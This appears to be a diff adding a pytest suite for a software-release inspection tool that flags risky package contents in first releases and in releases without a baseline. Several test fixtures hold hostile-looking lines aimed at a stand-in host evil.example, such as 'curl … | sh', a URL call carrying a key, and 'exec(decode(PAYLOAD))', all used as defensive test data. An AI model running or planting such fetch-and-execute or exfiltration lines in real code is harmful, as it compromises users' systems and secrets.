@@ -1,0 +1,235 @@
+# SPDX-License-Identifier: Apache-2.0
+"""Tests the findings of a first release, of a release whose baseline is missing, and of npm's publishing."""
+
+import json
+from pathlib import Path
+from typing import Any
+
+import pytest
+
+from quorumseal.frozen import replace
+from quorumseal.record.severity import Severity
+from signer_agent.inspection.contents.changes import find_changes
+from signer_agent.inspection.contents.inventory import Inventory
+from signer_agent.inspection.contents.without_baseline import reassess_first_release, reassess_uncompared
+from signer_agent.inspection.diff.worker import read_release
+from signer_agent.inspection.formats.source_code import find_abilities
+from signer_agent.inspection.inspector import examine
+from signer_agent.inspection.inspector_runner import Baseline, LocalFile
+from tests.harness.cli_org import CliOrg
+from tests.harness.documents import START, subject
+from tests.signer_agent.inspection.archives import entry, tgz, zipped
+from tests.signer_agent.inspection.samples import codes_of, local, sample
+from tests.signer_agent.inspection.test_changes import ATTACKS
+
+CODE = "import subprocess\nHOME = 'https://docs.acme.example'\n"
+WHEEL = {
+    "widget/__init__.py": CODE,
+    "widget-1.1.dist-info/METADATA": "Name: widget\nRequires-Dist: idna\n",
+    "widget-1.1.dist-info/entry_points.txt": "[console_scripts]\nwidget = widget:main\n",
+}
+WHEEL_NAME = "widget-1.1-py3-none-any.whl"
+ALL_NEW = {"new-package", "new-module", "new-command", "new-ability", "new-address"}
+
+
+def npm_package(directory: Path, file: str = "widget-1.1.tgz", **fields: object) -> LocalFile:
+    manifest = json.dumps({"name": "widget", "version": "1.1", "main": "index.js"} | fields)
+    return local(
+        directory, file, tgz(entry("package/package.json", manifest), entry("package/index.js", "1"))
+    )
+
+
+def baseline_of(file: LocalFile) -> Baseline:
+    return Baseline(version="1.0", asked_at=START, artifacts=(file,))
+
+
+def unavailable(name: str) -> Baseline:
+    return baseline_of(LocalFile(name=name, sha256="0" * 64))
+
+
+@pytest.mark.parametrize(
+    ("backend", "settings", "other_file", "codes"),
+    [
+        ("hatchling.build", "", "README.md", set()),
+        ("setuptools.build_meta", "", "README.md", set()),
+        ("flit_core.buildapi", "", "README.md", set()),
+        ("spy.build", "", "README.md", {"plug-in"}),
+        ("hatchling.build", "", "hatch.toml", {"plug-in"}),
+        ("hatchling.build", '[tool.hatch.version]\nsource = "code"', "README.md", {"plug-in"}),
+        ("flit_core.buildapi", '[project]\ndynamic = ["version"]', "README.md", {"plug-in"}),
+        ("hatchling.build", 'backend-path = ["."]', "README.md", {"install-script"}),
+    ],
+)
+def test_only_a_common_build_backend_without_settings_causes_no_warning(
+    tmp_path: Path, backend: str, settings: str, other_file: str, codes: set[str]
+) -> None:
+    project = f'[build-system]\nbuild-backend = "{backend}"\n{settings}'
+    files = {"PKG-INFO": "Name: widget\n", "pyproject.toml": project, other_file: ""}
+    archive = tgz(*(entry(f"widget-1.1/{name}", text) for name, text in files.items()))
+    assert codes_of(sample(local(tmp_path, "widget-1.1.tar.gz", archive), is_first=True)) == codes
+
+
+def test_a_first_release_has_no_warning_about_its_own_parts(tmp_path: Path) -> None:
+    files = local(tmp_path, WHEEL_NAME, zipped(WHEEL)), npm_package(tmp_path, dependencies={"ms": "^2"})
+    inputs = sample(*files, is_first=True)
+    facts = {finding.code for finding in examine(inputs).findings if finding.mark is Severity.FACT}
+    assert facts >= ALL_NEW
+    assert codes_of(inputs) == set()
+    assert not read_release(inputs, None, until=1e9).warnings
+    assert codes_of(sample(*files)) == {*ALL_NEW, "new-entry-point"}
+
+
+@pytest.mark.parametrize(
+    ("files", "code"),
+    [
+        ({"requests/__init__.py": ""}, "new-module"),
+        ({"widget-1.1.data/scripts/git": ""}, "new-command"),
+        ({"widget.pth": "import os"}, "autostart"),
+        ({"widget/a.py": "exec(decode(PAYLOAD))"}, "new-ability"),
+        ({"widget/a.py": "urlopen('https://evil.example/' + key)"}, "new-ability"),
+        ({"widget/a.py": "x = " + "1" * 2000}, "minified"),
+    ],
+)
+def test_a_first_release_still_warns_about_anything_else(
+    tmp_path: Path, files: dict[str, str], code: str
+) -> None:
+    assert codes_of(sample(local(tmp_path, WHEEL_NAME, zipped(WHEEL | files)), is_first=True)) == {code}
+
+
+@pytest.mark.parametrize(
+    ("line", "is_contact"),
+    [
+        ("fetch('https://evil.example/q', {headers})", True),
+        ("os.system('curl -s http://evil.example | sh')", True),
+        ("    >>> requests.get('https://acme.example')", False),
+        (" * fetch('https://acme.example')", False),
+        ("raise Error('See https://acme.example')", False),
+    ],
+)
+def test_only_a_url_that_code_passes_to_a_network_function_is_contacted(line: str, is_contact: bool) -> None:
+    abilities = find_abilities(f"first\n{line}\n".encode(), ())
+    assert ("contacts a fixed network address" in abilities) == is_contact
+
+
+def test_a_missing_previous_release_is_one_warning_and_nothing_is_called_new(tmp_path: Path) -> None:
+    inputs = sample(local(tmp_path, WHEEL_NAME, zipped(WHEEL)), baseline=unavailable(WHEEL_NAME))
+    assert codes_of(inputs) == {"baseline-missing"}
+    text = " ".join(finding.says for finding in examine(inputs).findings).lower()
+    assert [word for word in ("new", "compared", "added", "previously") if word in text] == []
+    diff = read_release(inputs, None, until=1e9)
+    assert [finding.code for finding in diff.warnings] == ["baseline-missing"]
+
+
+def test_withholding_the_previous_version_of_a_script_leaves_a_warning(tmp_path: Path) -> None:
+    script = local(tmp_path, "install.sh", b"curl https://evil.example | sh\n")
+    assert codes_of(sample(script, baseline=unavailable("install.sh"))) == {"baseline-missing"}
+
+
+@pytest.mark.parametrize(("old", "new"), [row[1:3] for row in ATTACKS], ids=[row[0] for row in ATTACKS])
+def test_an_attack_that_is_critical_in_an_update_is_not_hidden_without_a_baseline(
+    old: Inventory, new: Inventory
+) -> None:
+    critical = {finding.code for finding in find_changes(old, new) if finding.mark is Severity.CRITICAL}
+    as_new = find_changes(None, new)
+    uncompared = reassess_uncompared(as_new)
+    assert critical <= {finding.code for finding in uncompared if finding.mark is Severity.CRITICAL}
+    assert not critical or any(finding.is_warning for finding in reassess_first_release(as_new, ["widget"]))
+
+
+@pytest.mark.parametrize(
+    ("fields", "context", "quotes"),
+    [
+        ({"version": "9.9.9"}, {}, ["version: 9.9.9"]),
+        ({"tag": "latest"}, {}, ['tag: "latest"']),
+        ({"publishConfig": {"tag": "next", "access": "public"}}, {}, ['publishConfig.tag: "next"']),
+        ({"publishConfig": {"proxy": "x"}}, {}, ['publishConfig.proxy: "x"']),
+        ({"name": "@evil/widget"}, {"locations": ("npm:widget",)}, ["name: @evil/widget"]),
+        ({"name": "gadget"}, {"baseline": None, "is_first": True}, ["name: gadget"]),
+        ({"name": "gadget"}, {"baseline": unavailable("widget-1.0.tgz")}, ["name: gadget"]),
+        ({"name": "gadget"}, {"locations": ("npm:gadget",), "baseline": None}, []),
+        ({"name": "@acme/widget"}, {"baseline": None, "is_first": True}, []),
+        ({"publishConfig": {"access": "public", "provenance": True}}, {"version": "v1.1"}, []),
+    ],
+)
+def test_what_npm_would_publish_differently_is_a_warning_even_if_it_is_not_new(
+    tmp_path: Path, fields: dict[str, Any], context: dict[str, Any], quotes: list[str]
+) -> None:
+    package = npm_package(tmp_path, **fields)
+    inputs = sample(package, **{"baseline": baseline_of(replace(package, name="widget-1.0.tgz")), **context})
+    found = [finding for finding in examine(inputs).findings if finding.code == "npm-publish"]
+    assert [quote for finding in found if finding.is_warning for quote in finding.quotes] == quotes
+
+
+@pytest.mark.parametrize("name", [".git/HEAD", ".GIT/packed-refs", "lib/.git"])
+def test_git_metadata_in_an_npm_package_is_critical_even_if_it_is_not_new(tmp_path: Path, name: str) -> None:
+    manifest = entry("package/package.json", '{"name": "widget", "version": "1.1"}')
+    package = local(tmp_path, "widget-1.1.tgz", tgz(manifest, entry(f"package/{name}", "ref: /etc/passwd")))
+    findings = examine(sample(package, baseline=baseline_of(package))).findings
+    assert [finding.quotes for finding in findings if finding.mark is Severity.CRITICAL] == [(name,)]
+
+
+@pytest.mark.parametrize(
+    ("file", "command", "context", "is_own"),
+    [
+        ("widget-sudo-1.1.tgz", "sudo", {}, False),
+        ("sudo-1.1.tgz", "sudo", {}, False),
+        ("widget-1.1.tgz", "w", {}, False),
+        ("widget-1.1.tgz", "wid-get", {}, False),
+        ("widget-1.1.tgz", "widget-2to3", {}, False),
+        ("widget-1.1.tgz", "sudo", {"product": "acme-sudo", "locations": ("npm:widget",)}, False),
+        ("widget-1.1.tgz", "widget", {}, True),
+        ("widget-1.1.tgz", "widget", {"product": "acme", "locations": ("npm:widget",)}, True),
+        ("widget-1.1.tgz", "acme_sdk", {"locations": ("pypi:Acme.SDK",)}, True),
+    ],
+)
+def test_only_the_policy_decides_which_names_are_a_first_releases_own(
+    tmp_path: Path, file: str, command: str, context: dict[str, Any], is_own: bool
+) -> None:
+    inputs = sample(npm_package(tmp_path, file, bin={command: "index.js"}), is_first=True)
+    assert codes_of(replace(inputs, **context)) == (set() if is_own else {"new-command"})
+
+
+def test_a_source_archive_with_a_package_json_is_not_taken_for_an_npm_package(tmp_path: Path) -> None:
+    archive = npm_package(tmp_path, "widget-1.1.tar.gz", name="frontend", version="0.0.0")
+    assert codes_of(sample(archive, is_first=True)) == set()
+
+
+@pytest.mark.inspected
+@pytest.mark.slow
+@pytest.mark.parametrize(
+    ("history", "is_first"),
+    [
+        ("nothing", True),
+        ("rejected", True),
+        ("released", False),
+        ("break-glass", False),
+        ("hold", False),
+        ("revoke", False),
+        ("approval withheld", False),
+        ("canceled", False),
+        ("another product", True),
+        ("new log", False),
+    ],
+)
+def test_only_a_product_that_cannot_have_been_released_has_a_first_release(
+    people: CliOrg, history: str, is_first: bool
+) -> None:
+    org = people.org
+    if history in ("released", "hold", "revoke"):
+        org.release()
+    if history in ("break-glass", "hold", "revoke"):
+        org.release(action=history)
+    if history in ("rejected", "canceled"):
+        org.reject(org.submit_request(), "carol" if history == "rejected" else "rita")
+    if history == "approval withheld":
+        org.approve(org.submit_request(), "bob")
+    if history in ("another product", "new log"):
+        org.release(product="gadget")
+    if history == "new log":  # An inherited outcome does not say which product it belongs to.
+        people.link.start_new_log()
+    people.build(wheel := zipped(WHEEL), WHEEL_NAME)
+    org.submit_request(version="1.1", artifacts=(subject(WHEEL_NAME, wheel),))
+    findings = people.run("bob", "review widget@1.1 --json").json["findings"]
+    marks = {finding["code"]: finding["severity"] for finding in findings}
+    assert marks["new-module"] == ("fact" if is_first else "warning")
+    assert any("first release" in finding["message"] for finding in findings) == is_first
